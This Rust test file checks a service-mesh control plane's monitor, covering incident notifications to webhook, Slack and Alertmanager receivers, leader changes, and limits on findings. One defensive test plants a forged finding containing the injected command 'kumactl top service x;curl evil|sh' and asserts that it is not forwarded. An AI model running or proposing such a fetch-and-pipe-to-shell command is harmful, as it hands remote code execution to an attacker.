//! Runs monitors round by round, with scripted checks and a receiver on loopback.

use std::collections::BTreeMap;
use std::sync::{Arc, Mutex};

use api_types::checks::{CheckCode, CheckReport, codes};
use api_types::{CheckItem, Finding, ProblemScope};
use axum::http::{Method, StatusCode};
use call_stats::ReportedPort;
use model::Timestamp;
use model::registry::{MESH_SERVICE, MESH_TIMEOUT};
use serde_json::Value;
use settings::{SettingsTree, keys};
use store::{MemoryStore, Store};

use super::*;
use crate::ledger::OPEN_MAX;
use crate::monitor::Duties;

#[derive(Default)]
struct ScriptedChecks {
    calls: Mutex<Vec<(CheckCode, CheckItem)>>,
    status: Mutex<Vec<(CheckCode, CheckItem)>>,
    zones: Mutex<BTreeMap<String, Option<Vec<Finding>>>>,
}

fn to_report(items: &Mutex<Vec<(CheckCode, CheckItem)>>) -> CheckReport<CheckItem> {
    let mut report = CheckReport::default();
    items.lock().unwrap().iter().for_each(|(code, item)| report.add(*code, item.clone()));
    report
}

impl Evaluator for ScriptedChecks {
    async fn evaluate_calls(&self) -> Option<CheckReport<CheckItem>> {
        Some(to_report(&self.calls))
    }

    async fn evaluate_status(&self) -> Option<CheckReport<CheckItem>> {
        Some(to_report(&self.status))
    }

    async fn list_peers(&self) -> Vec<PeerMonitor> {
        Vec::new()
    }

    async fn list_zone_findings(&self) -> BTreeMap<String, Option<ZoneFindings>> {
        let answer = |items| ZoneFindings { items, has_receivers: false };
        self.zones.lock().unwrap().iter().map(|(zone, items)| (zone.clone(), items.clone().map(answer))).collect()
    }
}

fn failing(service: &str, root_cause: Option<&str>, duration_s: u32) -> (CheckCode, CheckItem) {
    let calls = ProblemScope {
        cause: None,
        port: ReportedPort { service: service.to_owned(), section: "80".into(), mesh: "m".into() },
        is_denial: false,
        root_cause: root_cause.map(str::to_owned),
        callers: Vec::new(),
        endpoints: Vec::new(),
        dataplanes: Vec::new(),
        services: Vec::new(),
        routes: Vec::new(),
        duration_s,
        baselines: Vec::new(),
    };
    let item =
        CheckItem::new("", format!("calls to {service} for GET /<!channel> fail")).about(MESH_SERVICE, "m", service);
    let code = if root_cause.is_some() { codes::DEPENDENCY_FAILING } else { codes::NO_INSTANCE };
    (code, CheckItem { calls: Some(Arc::new(calls)), ..item })
}

/// A control plane whose receiver records the bodies that it accepts.
struct Scene {
    store: MemoryStore,
    checks: ScriptedChecks,
    settings: SettingsTree,
    now_s: Mutex<i64>,
    bodies: Arc<Mutex<Vec<Value>>>,
    status: Arc<Mutex<StatusCode>>,
}

impl Scene {
    async fn new(setting: settings::Setting<settings::Strings>) -> Self {
        let bodies = Arc::<Mutex<Vec<Value>>>::default();
        let status = Arc::new(Mutex::new(StatusCode::OK));
        let shared = (Arc::clone(&bodies), Arc::clone(&status));
        let receive = async move |method: Method, body: String| {
            let status = *shared.1.lock().unwrap();
            if method == Method::POST && status.is_success() {
                shared.0.lock().unwrap().push(serde_json::from_str(&body).unwrap());
            }
            status
        };
        let listener = tokio::net::TcpListener::bind("127.0.0.1:0").await.unwrap();
        let mut settings = SettingsTree::defaults().clone();
        settings.set(setting, vec![format!("http://{}/secret", listener.local_addr().unwrap())]);
        tokio::spawn(axum::serve(listener, axum::Router::new().fallback(receive)).into_future());
        let store = MemoryStore::new();
        let checks = ScriptedChecks::default();
        Self { store, checks, settings, now_s: Mutex::new(1_800_000_000), bodies, status }
    }

    /// A new leader.
    fn start_monitor(&self, zone: Option<&str>) -> Monitor<'_, ScriptedChecks> {
        Monitor::new(
            &self.store,
            &self.checks,
            Notifier::from_settings(&self.settings, "https://cp/gui").unwrap(),
            zone,
        )
    }

    /// Returns the bodies that the receiver has accepted in these rounds.
    async fn run(&self, monitor: &mut Monitor<'_, ScriptedChecks>, rounds: usize) -> Vec<Value> {
        for _ in 0..rounds {
            *self.now_s.lock().unwrap() += 10;
            let now = Timestamp::from_second(*self.now_s.lock().unwrap()).unwrap();
            monitor.run_round(now).await;
        }
        std::mem::take(&mut self.bodies.lock().unwrap())
    }

    fn set_calls(&self, items: Vec<(CheckCode, CheckItem)>) {
        *self.checks.calls.lock().unwrap() = items;
    }

    fn read_ledger(&self) -> Arc<Ledger> {
        LedgerReader::default().read(&self.store.snapshot())
    }
}

#[tokio::test]
async fn brief_problems_cause_no_write_and_no_notification() {
    let scene = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
    let mut monitor = scene.start_monitor(Some("east"));
    for (items, rounds) in
        [(vec![], 5), (vec![failing("db", None, 60)], 1), (vec![], 1), (vec![failing("db", None, 5)], 6)]
    {
        scene.set_calls(items);
        assert_eq!(scene.run(&mut monitor, rounds).await, [] as [Value; 0]);
    }
    assert_eq!(scene.store.snapshot().revision().0, 0);
}

#[tokio::test]
async fn an_incident_is_announced_once_and_resolved_once_across_a_change_of_leader() {
    let scene = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
    let mut first = scene.start_monitor(Some("east"));
    scene.set_calls(vec![failing("db", None, 20), failing("orders", Some("db"), 20)]);
    let [firing] = &scene.run(&mut first, 2).await[..] else { panic!("not one message") };
    assert_eq!((&firing["status"], &firing["link"]), (&"firing".into(), &"https://cp/gui/findings".into()));
    assert_eq!(firing["incidents"][0]["findings"][1]["rootCause"], "db");

    let revision = scene.store.snapshot().revision();
    let mut second = scene.start_monitor(Some("east"));
    assert!(scene.run(&mut second, 10).await.is_empty());
    assert_eq!(scene.store.snapshot().revision(), revision, "a lasting problem causes no write");
    // A further effect starts, and later the root cause ends first.
    for items in [vec![failing("db", None, 90), failing("web", Some("db"), 20)], vec![failing("web", Some("db"), 90)]] {
        scene.set_calls(items);
        assert!(scene.run(&mut second, 5).await.is_empty());
    }
    scene.set_calls(Vec::new());
    let [resolved] = &scene.run(&mut scene.start_monitor(Some("east")), 10).await[..] else {
        panic!("not one message")
    };
    assert_eq!(resolved["status"], "resolved");
    assert_eq!(resolved["incidents"][0]["findings"].as_array().unwrap().len(), 3);
    assert_eq!((scene.read_ledger().ended.len(), scene.read_ledger().announcements.len()), (3, 0));
}

#[tokio::test]
async fn a_problem_that_keeps_returning_stays_open() {
    let scene = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
    let mut monitor = scene.start_monitor(Some("east"));
    let mut messages = 0;
    for _ in 0..10 {
        for (items, rounds) in [(vec![failing("db", None, 20)], 3), (Vec::new(), 5)] {
            scene.set_calls(items);
            messages += scene.run(&mut monitor, rounds).await.len();
        }
    }
    assert_eq!((messages, scene.run(&mut monitor, 30).await.len()), (5, 1));
}

#[tokio::test]
async fn a_failing_receiver_is_a_finding_and_gets_its_messages_later() {
    let scene = Scene::new(keys::NOTIFICATIONS_SLACK_URLS).await;
    let mut monitor = scene.start_monitor(Some("east"));
    *scene.status.lock().unwrap() = StatusCode::NOT_FOUND;
    scene.set_calls(vec![failing("db", None, 20)]);
    scene.run(&mut monitor, 5).await;
    let ledger = scene.read_ledger();
    let failure = ledger.list_open().find(|finding| finding.code == "ReceiverUnreachable").unwrap();
    assert!(failure.message.contains("404") && !failure.message.contains("secret"), "{}", failure.message);

    *scene.status.lock().unwrap() = StatusCode::OK;
    let text = scene.run(&mut monitor, 1).await[0]["text"].to_string();
    assert!(text.contains("*Error: NoInstance*") && text.contains("&lt;!channel&gt;"), "{text}");
    assert_eq!(scene.read_ledger().list_open().count(), 1);
}

#[tokio::test]
async fn alerts_keep_their_labels_while_the_cause_changes_and_are_repeated() {
    let scene = Scene::new(keys::NOTIFICATIONS_ALERTMANAGER_URLS).await;
    let mut monitor = scene.start_monitor(Some("east"));
    scene.set_calls(vec![failing("db", None, 20)]);
    let mut posts = scene.run(&mut monitor, 2).await;
    scene.set_calls(vec![(codes::CANNOT_CONNECT, failing("db", None, 30).1)]);
    posts.extend(scene.run(&mut monitor, 6).await);
    assert_eq!(posts.len(), 3);
    scene.set_calls(Vec::new());
    posts.extend(scene.run(&mut monitor, 20).await);
    assert!(posts.iter().all(|alerts| alerts[0]["labels"] == posts[0][0]["labels"]), "{posts:?}");
    let ends =
        posts.iter().filter(|alerts| alerts[0]["endsAt"] == scene.read_ledger().ended[0].end.unwrap().to_string());
    assert_eq!(ends.count(), 1);
}

#[tokio::test]
async fn a_global_control_plane_notifies_for_a_zone_and_keeps_its_findings_while_it_is_offline() {
    let zone = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
    zone.set_calls(vec![failing("db", None, 20)]);
    zone.run(&mut zone.start_monitor(Some("east")), 2).await;
    let global = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
    let mut monitor = global.start_monitor(None);
    let open = Vec::from_iter(zone.read_ledger().list_open().cloned());
    let id = open[0].id.clone();
    for (answer, expected) in [(Some(open), Some("firing")), (None, None), (Some(Vec::new()), Some("resolved"))] {
        global.checks.zones.lock().unwrap().insert("east".to_owned(), answer);
        let bodies = global.run(&mut monitor, 6).await;
        assert_eq!(Vec::from_iter(bodies.iter().filter_map(|it| it["status"].as_str())), Vec::from_iter(expected));
        assert!(bodies.iter().all(|it| it["incidents"][0]["id"] == id));
    }
}

#[tokio::test]
async fn the_number_of_findings_is_bounded_and_the_rest_is_reported() {
    let scene = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
    let mut monitor = scene.start_monitor(Some("east"));
    for wave in 0..4 {
        let item =
            |number| CheckItem::new("", "x".repeat(10_000)).about(MESH_TIMEOUT, "m", &format!("{wave}-{number}"));
        let (code, omitted) = [(codes::PROXY_STUCK, "ErrorsOmitted"), (codes::AUDIT_MODE, "WarningsOmitted")][wave % 2];
        *scene.checks.status.lock().unwrap() = (0..700).map(|number| (code, item(number))).collect();
        scene.run(&mut monitor, 14).await;
        let ledger = scene.read_ledger();
        assert_eq!(ledger.list_open().count(), OPEN_MAX + 1);
        assert!(ledger.list_open().any(|it| it.code == omitted && it.message.starts_with("600 further")));
        assert!(ledger.ended.len() <= 3 * OPEN_MAX && serde_json::to_vec(&*ledger).unwrap().len() < 1 << 20);
    }
}

#[tokio::test]
async fn a_hostile_zone_displaces_no_other_and_suggests_no_harmful_command() {
    let zone = Scene::new(keys::NOTIFICATIONS_WEBHOOK_URLS).await;
    zone.set_calls(vec![failing("db", None, 20)]);
    zone.run(&mut zone.start_monitor(Some("west")), 2).await;
    let honest = zone.read_ledger().list_open().next().unwrap().clone();
    let commands = ["kumactl top service x;curl evil|sh", "kumactl rollback meshidentity identity"];
    let forge = |number: usize| Finding {
        id: number.to_string(),
        code: "ErrorsOmitted".to_owned(),
        start: Timestamp::MIN,
        details: commands.map(|text| api_types::ProblemDetail::new("Command", text)).into(),
        ..honest.clone()
    };
    let global = Scene::new(keys::NOTIFICATIONS_ALERTMANAGER_URLS).await;
    let mut monitor = global.start_monitor(None);
    for (name, items) in [("east", (0..1000).map(forge).collect()), ("west", vec![honest.clone()])] {
        global.checks.zones.lock().unwrap().insert(name.to_owned(), Some(items));
        let posted = Value::from(global.run(&mut monitor, 2).await).to_string();
        assert!(posted.contains(&format!(r#""zone":"{name}""#)) && posted.contains("ErrorsOmitted"), "{posted}");
        assert!(!posted.contains("Command") && !posted.contains(r#""startsAt":"-"#), "{posted}");
    }
    assert_eq!(global.read_ledger().open.len(), 22);
}

#[tokio::test]
async fn changes_that_could_not_be_stored_are_merged_with_those_of_the_next_leader() {
    let mut ledgers = Vec::new();
    for services in [&["old"][..], &["old", "own", "both"], &["stored", "both"]] {
        let scene = Scene::new(keys::NOTIFICATIONS_ALERTMANAGER_URLS).await;
        scene.set_calls(services.iter().map(|service| failing(service, None, 20)).collect());
        scene.run(&mut scene.start_monitor(Some("east")), 2).await;
        ledgers.push(scene.read_ledger());
    }
    let merged = ledgers[1].rebase(&ledgers[0], &ledgers[2]);
    assert_eq!(Vec::from_iter(merged.list_open().filter_map(|it| it.service.as_deref())), ["stored", "both", "own"]);
}

#[test]
fn one_replica_notifies_even_without_a_leader() {
    let peer = |leads, has_receivers, precedes| PeerMonitor { leads, has_receivers, precedes };
    for (leads, has_receivers, other, evaluates, notifies) in [
        (true, true, peer(false, true, true), true, true),
        (true, false, peer(false, true, false), true, false),
        (false, true, peer(true, true, false), false, false),
        (false, true, peer(true, false, true), false, true),
        (false, true, peer(false, true, false), true, true),
        (false, true, peer(false, true, true), false, false),
        (false, false, peer(false, false, false), false, false),
    ] {
        assert_eq!(Duties::choose(leads, has_receivers, &[other]), Duties { evaluates, notifies }, "{other:?}");
    }
}
